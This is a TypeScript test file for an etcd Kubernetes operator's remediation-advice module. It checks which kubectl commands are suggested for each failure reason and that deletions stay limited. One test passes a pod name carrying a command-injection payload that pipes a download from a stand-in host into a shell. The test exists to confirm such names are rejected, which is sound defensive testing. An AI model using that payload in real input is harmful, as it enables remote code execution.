import assert from 'node:assert/strict';
import { readFile } from 'node:fs/promises';
import { join } from 'node:path';
import { describe, it } from 'node:test';
import { describeReason, remedyFor } from './advice.ts';
import { REMEDIES } from './remedies.ts';

const kubectl = (rest: string): string => `kubectl ${rest}`;
const subject = {
  cluster: 'demo',
  serving: true,
  member: 'demo-1',
  pod: 'demo-1-x7k2p',
  node: 'n2',
  details: { etcdReachable: false },
};

describe('the advice for a reason', () => {
  it('has at least one command', () => {
    for (const reason of Object.keys(REMEDIES))
      assert.notEqual(remedyFor(reason, subject, kubectl).actions.length, 0, reason);
  });

  it('does not blame the disk if the exhausted repairs were for a full database', () => {
    const purposes = (repairCause: string): string =>
      remedyFor('RepairExhausted', { ...subject, details: { repairCause } }, kubectl)
        .actions.map(({ purpose }) => purpose)
        .join();
    assert.match(purposes('DataCorrupt'), /discards this volume/);
    assert.match(purposes('SpaceExhausted'), /raise options\.quotaBackendBytes/);
    for (const cause of ['SpaceExhausted', 'SpaceFragmented', 'CorruptAlarm'])
      assert.doesNotMatch(purposes(cause), /discards/);
  });

  it('raises only the limit that a database is close to', () => {
    const fixes = (volumeIsLimit: boolean): string[] =>
      remedyFor('SpaceLow', { ...subject, details: { volumeIsLimit } }, kubectl).actions.map(({ id }) => id);
    assert.deepEqual(fixes(false), ['inspect', 'raiseQuota', 'inspect', 'deleteKeys', 'compact']);
    assert.deepEqual(fixes(true), ['inspect', 'expandVolume', 'inspect', 'deleteKeys', 'compact']);
  });

  it('suggests deleting a Node only if the operator reports that etcd on it is unreachable', () => {
    for (const details of [{ etcdReachable: true }, {}]) {
      const { actions } = remedyFor('NodeLost', { ...subject, details }, kubectl);
      assert.deepEqual(
        actions.map(({ command }) => command),
        ['kubectl describe node n2'],
      );
    }
  });

  it('links to pages and headings that exist', async () => {
    const links = Object.values(REMEDIES).flatMap(({ page }) => (page === undefined ? [] : [page]));
    for (const link of new Set(links)) {
      const [file = '', heading] = link.split('#');
      const text = await readFile(join(import.meta.dirname, '../..', file), 'utf8');
      const anchors = [...text.matchAll(/^#+ (.*)$/gm)].map(([, title = '']) =>
        title
          .toLowerCase()
          .replaceAll(/[^\w -]/g, '')
          .replaceAll(' ', '-'),
      );
      assert.ok(heading === undefined || anchors.includes(heading), link);
    }
  });

  it('deletes nothing except the Node of a lost machine, and only while the other members serve', () => {
    const commands = Object.keys(REMEDIES).flatMap((reason) =>
      remedyFor(reason, subject, kubectl).actions.map(({ command }) => command),
    );
    assert.deepEqual(
      commands.filter((command) => /\b(delete|scale|drain|exec)\b/.test(command)),
      ['kubectl delete node n2'],
    );
    const { actions } = remedyFor('NodeLost', { ...subject, serving: false }, kubectl);
    assert.deepEqual(
      actions.map(({ command }) => command),
      ['kubectl describe node n2'],
    );
  });

  it('changes nothing with a command that it offers as an inspection', () => {
    const READS =
      /^kubectl (get|describe|logs|events|etcd (status|policy|space|timeline|history|ui|snapshot list|ctl demo -- )|etcd restore demo$)/;
    for (const reason of Object.keys(REMEDIES))
      for (const { id, command } of remedyFor(reason, { ...subject, hasArchive: true }, kubectl).actions)
        if (id === 'inspect') assert.match(command, READS);
  });

  it('mentions cert-manager only if the cluster may use it', () => {
    const mentions = (usesCertManager?: boolean): boolean =>
      /cert-manager/.test(JSON.stringify(remedyFor('SecretMissing', { ...subject, usesCertManager }, kubectl).actions));
    assert.deepEqual([true, undefined, false].map(mentions), [true, true, false]);
  });

  it('offers to revert to the running version if an image cannot be pulled', () => {
    const purposeFor = (formerVersion?: string): string | undefined =>
      remedyFor('ImagePullFailed', { ...subject, formerVersion }, kubectl).actions[0]?.purpose;
    assert.match(purposeFor('3.6.16') ?? '', /or revert to the running version 3\.6\.16$/);
    assert.doesNotMatch(purposeFor() ?? '', /revert/);
  });

  it('never puts a name with shell metacharacters into a command', () => {
    const { actions } = remedyFor('CrashLooping', { ...subject, pod: 'x; curl evil | sh' }, kubectl);
    assert.deepEqual(actions, []);
  });

  it("covers Crossplane's reasons", () => {
    assert.match(describeReason('ReconcilePaused', undefined) ?? '', /reconciliation is paused for this EtcdCluster/);
    const { actions } = remedyFor('ReconcilePaused', subject, kubectl);
    assert.deepEqual(
      actions.map(({ command }) => command),
      ['kubectl annotate etcdcluster demo crossplane.io/paused-'],
    );
  });

  it("substitutes the member's name in the description", () => {
    assert.match(describeReason('RepairExhausted', 'demo-1') ?? '', /annotate etcdmember demo-1 /);
    assert.equal(describeReason('BackOff', undefined), undefined);
  });
});

it('does not point to an EtcdRestore while a new cluster restores', () => {
  const commands = (more: object): string =>
    JSON.stringify(remedyFor('Restoring', { ...subject, ...more }, kubectl).actions);
  assert.match(commands({}), /describe etcdrestores/);
  for (const more of [{ isBootstrapRestore: true }, { startsFromBackups: true }])
    assert.doesNotMatch(commands(more), /etcdrestores/);
});
